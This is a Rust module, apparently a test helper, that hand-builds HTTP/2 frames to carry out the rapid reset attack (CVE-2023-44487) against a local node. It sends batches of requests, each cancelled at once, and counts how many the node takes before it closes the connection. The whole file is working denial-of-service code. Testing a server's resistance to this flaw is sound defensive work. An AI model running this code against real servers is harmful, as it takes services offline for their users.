//! HTTP/2's rapid reset (CVE-2023-44487): requests that are cancelled as soon as they are sent.
//!
//! The frames are written by hand, since a library would not send a request that it has cancelled.

use anyhow::{Result, ensure};
use bytes::BufMut;
use tokio::io::{AsyncReadExt, AsyncWriteExt, BufReader};
use tokio::net::TcpStream;

use super::client::{Client, QUIET_LONG_POLL};

/// A ping follows this many resets. That stays under a library's limit on those that are pending.
const RESETS_PER_PING: u32 = 100;

const PREFACE: &[u8] = b"PRI * HTTP/2.0\r\n\r\nSM\r\n\r\n";
const HEADERS: u8 = 1;
const RST_STREAM: u8 = 3;
const SETTINGS: u8 = 4;
const PING: u8 = 6;
const GOAWAY: u8 = 7;
const ACK: u8 = 1;
const END_STREAM_AND_HEADERS: u8 = 5;
const CANCEL: u32 = 8;

/// Resets requests until the node closes the connection, and returns how many it had taken.
pub async fn until_closed(client: &Client) -> Result<u32> {
    let mut socket = BufReader::new(client.connect().await?);
    let mut frames = PREFACE.to_vec();
    put_frame(&mut frames, SETTINGS, 0, 0, &[]);
    let (mut headers, mut resets) = (first_headers(client), 0);
    loop {
        for stream in (resets..resets + RESETS_PER_PING).map(|request| 2 * request + 1) {
            put_frame(&mut frames, HEADERS, END_STREAM_AND_HEADERS, stream, &headers);
            put_frame(&mut frames, RST_STREAM, 0, stream, &CANCEL.to_be_bytes());
            headers = SAME_HEADERS.to_vec();
        }
        put_frame(&mut frames, PING, 0, 0, &[0; 8]);
        if exchange(&mut socket, &mut frames).await.is_err() {
            return Ok(resets);
        }
        resets += RESETS_PER_PING;
    }
}

/// Sends `frames` and waits for the answer to their ping. Leaves in `frames` what is to go next.
async fn exchange(socket: &mut BufReader<TcpStream>, frames: &mut Vec<u8>) -> Result<()> {
    socket.write_all(&std::mem::take(frames)).await?;
    loop {
        let mut head = [0; 9];
        socket.read_exact(&mut head).await?;
        let [high, middle, low, kind, flags, ..] = head;
        let length = u32::from_be_bytes([0, high, middle, low]);
        socket.read_exact(&mut vec![0; length as usize]).await?;
        ensure!(kind != GOAWAY, "the node is closing the connection");
        match (kind, flags) {
            (PING, ACK) => return Ok(()),
            (SETTINGS, 0) => put_frame(frames, SETTINGS, ACK, 0, &[]),
            _ => {}
        }
    }
}

fn put_frame(frames: &mut Vec<u8>, kind: u8, flags: u8, stream: u32, payload: &[u8]) {
    frames.put_uint(payload.len() as u64, 3);
    frames.put_slice(&[kind, flags]);
    frames.put_u32(stream);
    frames.put_slice(payload);
}

/// In HPACK: `GET`, `http`, and the three fields that [`first_headers`] put in the dynamic table.
const SAME_HEADERS: [u8; 5] = [0x82, 0x86, 0xc0, 0xbf, 0xbe];

/// A long-poll with a valid token. The numbers are the names' places in HPACK's static table.
fn first_headers(client: &Client) -> Vec<u8> {
    let mut block = SAME_HEADERS[..2].to_vec();
    for (name, value) in
        [(4, QUIET_LONG_POLL), (1, "localhost"), (23, &format!("Bearer {}", client.token))]
    {
        block.push(0x40 | name);
        match value.len().checked_sub(127) {
            None => block.push(value.len() as u8),
            Some(rest) => block.extend([127, 0x80 | (rest % 128) as u8, (rest / 128) as u8]),
        }
        block.extend(value.as_bytes());
    }
    block
}
